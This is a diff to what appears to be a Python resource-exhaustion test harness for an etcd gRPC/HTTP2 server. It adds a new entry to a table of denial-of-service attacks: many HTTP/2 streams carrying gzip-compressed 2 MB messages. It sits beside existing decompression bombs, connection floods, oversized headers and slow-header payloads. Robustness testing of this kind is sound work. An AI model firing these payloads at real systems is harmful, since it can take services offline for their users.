@@ -95,6 +95,15 @@ def bomb() -> bytes:
     return message(packed[:-4] + struct.pack("<I", 100), flag=1)
 
 
+def compressed_streams() -> Iterator[bytes]:
+    """Streams whose first message is harmless. The following ones have an unknown field of 2 MB, and fit into a stream's initial window together."""
+    renewal = b"\x08\x01"
+    packed = message(gzip.compress(renewal + b"\x12\x80\x89\x7a" + bytes(2_000_000)), flag=1)
+    block = headers({**REQUEST, ":path": "/etcdserverpb.Lease/LeaseKeepAlive", "grpc-encoding": "gzip"})
+    for stream in range(1, 40, 2):
+        yield frame(HEADERS, END_HEADERS, stream, block) + frame(DATA, 0, stream, message(renewal)) + frame(DATA, 0, stream, packed) * 30
+
+
 @functools.cache
 def first_message() -> bytes:
     """The first message of a TLS handshake."""
@@ -125,6 +134,7 @@ ATTACKS: Dict[str, Attack] = {
     "connections that send nothing": Attack(lambda: iter([]), connections=2000),
     "large responses that are never read": Attack(lambda: http2(calls(lambda: message(encode("etcdserverpb.RangeRequest", {"key": LARGE_KEY})), count=60)), reads=False),
     "compressed messages of 8 MB": Attack(lambda: http2(calls(bomb, lambda: {"grpc-encoding": "gzip"}))),
+    "compressed messages on streams": Attack(lambda: http2(compressed_streams())),
     "headers of 1 MB": Attack(lambda: http2(calls(fields=lambda: {f"x{number}": "v" * 10_000 for number in range(100)}, batch=1))),
     "slow headers of HTTP/1": Attack(lambda: itertools.chain([b"GET /health HTTP/1.1\r\nHost: localhost\r\n"], itertools.repeat(b"x: y\r\n")),
                                      connections=500, pause=0.2, protocol="http/1.1"),
